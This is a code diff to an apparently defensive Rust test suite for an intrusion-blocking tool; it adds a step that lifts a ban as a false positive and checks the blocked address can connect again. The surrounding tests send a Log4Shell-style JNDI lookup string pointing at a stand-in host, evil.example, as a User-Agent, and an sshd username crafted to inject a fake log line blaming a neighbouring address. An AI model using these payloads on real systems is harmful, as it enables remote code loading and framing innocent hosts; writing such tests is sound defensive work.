@@ -176,6 +176,13 @@ impl Host {
         Ok(vec![("blocked", format!("{ATTACKER}, by {policy}: {title}")), ("served", NEIGHBOUR.to_string())])
     }
 
+    /// Calls the attack a false positive, and waits until its packets pass again.
+    async fn take_back(&mut self) -> Result<(), TestError> {
+        let done = self.command(&format!("rule lift {ATTACKER} --false-positive")).output()?;
+        ensure(done.status.success(), || format!("the lift has failed: {done:?}"))?;
+        self.until("the packets pass again", |host| host.network.passes(ATTACKER)).await
+    }
+
     /// Sends a request to a web server on the host, which answers it.
     async fn browse(&self, source: IpAddr, user_agent: &str) -> Result<(), TestError> {
         let (client, mut server) = self.network.connection(source).await?;
@@ -242,6 +249,9 @@ pub async fn suricata(plan: &Plan) -> Result<Table, TestError> {
         host.browse(ATTACKER, "${jndi:ldap://evil.example/a}").await?;
         let table = host.expect_block("suricata", SIGNATURE).await?;
         host.browse(NEIGHBOUR, "Mozilla/5.0").await?;
+
+        host.take_back().await?;
+        host.browse(ATTACKER, "Mozilla/5.0").await?;
         Ok(table)
     })
     .await
@@ -257,7 +267,11 @@ pub async fn sshd(plan: &Plan) -> Result<Table, TestError> {
             host.log_in(ATTACKER, &format!("x from {NEIGHBOUR} port 22"), "guess")?;
         }
         host.await_text("auth.log", &format!("Invalid user x from {NEIGHBOUR} port 22 from")).await?;
-        host.guess_passwords("ssh", "Failed SSH login as alice").await
+        let table = host.guess_passwords("ssh", "Failed SSH login as alice").await?;
+
+        host.take_back().await?;
+        ensure(host.log_in(ATTACKER, "alice", "secret")?, || "a false positive cannot log in".into())?;
+        Ok(table)
     })
     .await
 }
